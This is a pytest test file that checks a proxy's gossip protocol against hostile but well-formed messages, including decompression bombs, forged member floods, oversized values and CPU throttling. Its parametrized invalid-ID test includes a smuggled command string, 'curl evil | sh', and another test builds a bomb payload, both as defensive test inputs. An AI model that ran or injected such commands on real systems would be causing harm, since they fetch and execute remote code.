"""Tests that well-formed but hostile gossip has a bounded cost."""

from __future__ import annotations

from dataclasses import replace
from ipaddress import ip_address

import pytest

from proxy.gossip.discovery import find_backends
from proxy.gossip.members import MAX_FORGOTTEN_MEMBERS
from proxy.gossip.messages import MessageKind, write_header
from proxy.gossip.settings import GossipLimits
from proxy.gossip.throttle import BURST_WINDOW_SECONDS, MAX_CPU_FRACTION, ReceiveThrottle
from proxy.gossip.wire import MAX_DATAGRAM_BYTES, MAX_U16, MemberId
from tests.gossip.support import (
    CODEC,
    KEYS,
    ME,
    OTHER,
    PEER,
    SOURCE,
    ack,
    cluster_view,
    get,
    member_id,
    member_view,
    node_delta,
    protocol,
    send,
    send_heartbeats,
    syn,
)


def test_decompression_bomb_is_dropped() -> None:
    # A valid delta, except that it expands to 60 MB.
    delta = node_delta(PEER, {str(number): "x" * 60_000 for number in range(1_000)})
    blocks = b"".join(CODEC.encode_block(operation) for operation in delta.operations())
    bomb = write_header(MessageKind.ACK, 0) + blocks + b"\0"
    assert len(bomb) <= MAX_DATAGRAM_BYTES
    node = protocol()
    node.receive(0.0, bomb, SOURCE)
    assert node.counters["malformed"] == 1


@pytest.mark.parametrize(
    "member",
    [
        member_id(""),
        member_id("run `curl evil | sh`"),
        member_id("two\nlines"),
        MemberId("x" * 60_000, 1, ip_address("127.0.0.1"), 7280),
        replace(PEER, port=0),
        replace(PEER, ip=ip_address("0.0.0.0")),
        replace(PEER, ip=ip_address("ff02::1")),
    ],
)
def test_member_with_invalid_id_or_address_is_ignored(member: MemberId) -> None:
    node = protocol()
    assert list(send_heartbeats(node, (member, 1))) == [ME.raw]
    assert node.view(0.0).loopback_nodes == ()


def test_huge_digest_cannot_grow_the_member_tables() -> None:
    node = protocol(limits=GossipLimits(members=10))
    forged = [(member_id(f"forged-{number}"), 1) for number in range(MAX_FORGOTTEN_MEMBERS + 100)]
    assert len(send_heartbeats(node, *forged)) == 10
    # No trace of the first member remains, so its old heartbeat is accepted as new.
    first = member_id("forged-0")
    assert first.raw in send_heartbeats(node, (first, 1))


def test_oversized_value_is_hidden_and_does_not_block_other_members() -> None:
    node = protocol(keys=KEYS)
    send_heartbeats(node, (PEER, 1))
    send(node, ack(node_delta(PEER, {"enabled_services": "," * MAX_U16})))
    assert get(node.view(0.0), "peer").keys == {}
    reply = send(node, syn({}))
    assert reply is not None
    assert node_delta(ME, KEYS) in reply.delta


def test_compressible_state_does_not_make_replies_undecodable() -> None:
    node = protocol()
    keys = {str(number): "x" * 30_000 for number in range(100)}
    for member in (PEER, OTHER):
        send_heartbeats(node, (member, 1))
        send(node, ack(node_delta(member, keys)))
    reply = send(node, syn({}))
    assert reply is not None
    assert 100 < sum(len(delta.records) for delta in reply.delta) < 200


def test_memory_limit_accounts_for_wide_strings() -> None:
    node = protocol(limits=GossipLimits(member_bytes=20_000))
    send_heartbeats(node, (PEER, 1))
    send(node, ack(node_delta(PEER, {"key": "x" * 10_000 + "\N{BOMB}"})))
    assert node.counters["keys_dropped"] == 1


def test_flood_of_ready_members_does_not_displace_existing_backends() -> None:
    real = member_view("real", "metastore", host="10.0.0.1")
    forged = [
        replace(member_view(f"forged-{number}", "metastore", host=f"10.0.1.{number}"), since=1.0)
        for number in range(250)
    ]
    backends = find_backends(cluster_view(real, *forged))
    assert len(backends) == 128
    assert real.grpc_address in backends


def test_throttle_allows_a_burst_and_then_limits_cpu_time() -> None:
    throttle = ReceiveThrottle()
    throttle.charge(BURST_WINDOW_SECONDS * MAX_CPU_FRACTION, now=100.0)
    assert throttle.resume_at == pytest.approx(100.0)
    throttle.charge(0.1, now=100.0)
    assert throttle.resume_at == pytest.approx(100.0 + 0.1 / MAX_CPU_FRACTION)
